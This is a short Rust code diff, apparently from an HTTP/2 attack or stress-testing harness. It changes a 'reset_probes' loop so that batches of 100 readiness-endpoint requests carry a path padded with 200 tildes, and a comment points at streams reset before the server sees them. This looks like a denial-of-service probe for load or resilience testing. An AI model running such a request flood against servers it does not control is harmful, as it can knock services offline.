@@ -78,10 +78,11 @@ attacks! {
 
 async fn reset_probes(target: &Target) -> Result<()> {
     let mut connection = target.http.http2(OPEN_WINDOW).await?;
+    let path = format!("/readyz/ordered?{}", "~".repeat(200));
     loop {
         let mut probes = Vec::new();
         for _ in 0..100 {
-            probes.push(connection.get("/readyz/ordered").await?);
+            probes.push(connection.get(&path).await?);
         }
         // A stream that is reset before the server has seen it costs nothing.
         sleep(Duration::from_millis(1)).await;
